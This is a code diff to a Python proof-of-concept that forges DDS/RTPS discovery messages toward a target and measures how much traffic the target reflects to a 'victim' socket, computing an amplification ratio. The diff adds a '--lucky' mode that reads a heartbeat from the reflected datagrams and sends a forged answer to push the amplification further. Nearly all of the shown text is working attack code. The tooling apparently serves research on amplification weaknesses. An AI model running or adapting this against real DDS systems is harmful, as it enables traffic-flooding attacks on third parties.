@@ -64,18 +64,29 @@ def insistence(prefix, victim, count):
     for writer, reader in SEDP:
         out += submessage(0x07, 0, struct.pack("<IIiIiII", socket.htonl(reader),
                                                socket.htonl(writer), 0, 1, 0, 1, count))
-        for base in (1, 2, 1 << 18):
+        for base in (1, 2, 1 << 13):
             out += submessage(0x06, 0, struct.pack("<IIiIIII", socket.htonl(reader),
                                                    socket.htonl(writer), 0, base, 1, 1 << 31, count))
     return out + reader_record(prefix, victim, 1)
 
 
+def lucky_guess(datagrams):
+    """The right answer to one writer's challenge, if that is among what the victim got."""
+    writer, reader = SEDP[0]
+    ids = struct.pack(">II", reader, writer)
+    for datagram in datagrams:
+        at = datagram.find(b"\x07\x01\x1c\x00" + ids)
+        if at >= 0:
+            last, = struct.unpack_from("<I", datagram, at + 24)
+            return submessage(0x06, 2, ids + struct.pack("<iIII", 0, last + 1, 0, 1))
+    return None
+
+
 def drain(victim):
-    packets = size = 0
+    datagrams = []
     while select.select([victim], [], [], 0)[0]:
-        size += len(victim.recv(65536))
-        packets += 1
-    return packets, size
+        datagrams.append(victim.recv(65536))
+    return datagrams
 
 
 def main():
@@ -85,6 +96,7 @@ def main():
     parser.add_argument("--participants", type=int, default=1)
     parser.add_argument("--repeat", type=int, default=1, help="announcements of each")
     parser.add_argument("--insist", action="store_true")
+    parser.add_argument("--lucky", action="store_true", help="guesses one challenge right")
     options = parser.parse_args()
     victim = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
     victim.bind(("127.0.0.1", 0))
@@ -105,9 +117,13 @@ def main():
             sent += len(message)
         turn += 1
         time.sleep(0.1)
-        more_packets, more = drain(victim)
-        packets, received = packets + more_packets, received + more
+        datagrams = drain(victim)
+        packets, received = packets + len(datagrams), received + sum(map(len, datagrams))
+        if options.lucky and (guess := lucky_guess(datagrams)):
+            sent += forger.sendto(message[:20] + guess, target)
+            options.lucky = False
         worst = max(worst, (received + packets * IP_UDP_HEADERS) / sent)
+    assert not options.lucky, "no challenge came"
     print(json.dumps({"sent": sent, "received": received, "packets": packets,
                       "received_with_headers": received + packets * IP_UDP_HEADERS,
                       "worst": round(worst, 3)}))
